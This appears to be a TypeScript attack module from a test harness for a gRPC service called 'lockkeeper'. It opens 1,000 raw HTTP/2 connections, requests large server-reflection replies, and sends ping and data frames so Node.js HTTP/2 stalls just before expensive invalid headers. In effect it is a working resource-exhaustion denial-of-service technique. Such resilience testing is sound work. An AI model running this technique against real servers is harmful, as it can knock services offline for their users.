import { setTimeout as sleep } from 'node:timers/promises'
import type { Attack } from '../attack.js'
import { FRAME, frame, invalidHeaders, RawHttp2, whole } from '../raw-http2.js'

const CONNECTIONS = 1_000
/** This many connections are read in one turn. The earlier ones pause more often, so that all go on in the same turn. */
const READ_TOGETHER = 35
const REFLECTION = '/grpc.reflection.v1.ServerReflection/ServerReflectionInfo'
const SYMBOL = 'lockkeeper.v1.Lockkeeper'
/** `file_containing_symbol`, whose reply has 18 KB. */
const REQUEST = whole(Buffer.concat([Buffer.from([0x22, SYMBOL.length]), Buffer.from(SYMBOL)]))
/** With a large reply waiting, data makes Node.js write the acknowledgement, and keep the rest of its read until that is written. */
const PAUSE = Buffer.concat([
  frame(FRAME.ping, 0, 0, Buffer.alloc(8)),
  frame(FRAME.data, 0, 1, Buffer.alloc(1)),
])

export const attack: Attack = {
  summary: `${CONNECTIONS} connections make HTTP/2 pause just before expensive headers`,
  run: async (cluster) => {
    const address = cluster.clientAddress((await cluster.leader()).id)
    const [added, expensive] = invalidHeaders(3, [112])
    const raws: RawHttp2[] = []
    for (let k = 0; k < CONNECTIONS; k++) {
      const raw = await RawHttp2.open(address, 0)
      raw.acknowledgePings()
      raw.write(raw.call(REFLECTION), frame(FRAME.data, 0, raw.stream, REQUEST), added!)
      raws.push(raw)
      await sleep(2)
    }
    await sleep(1_500)
    for (const [k, raw] of raws.entries())
      raw.write(...Array<Buffer>(Math.ceil((CONNECTIONS - k) / READ_TOGETHER)).fill(PAUSE), expensive!)
    await sleep(8_000)
    for (const raw of raws) raw.socket.resetAndDestroy()
    return {}
  },
}
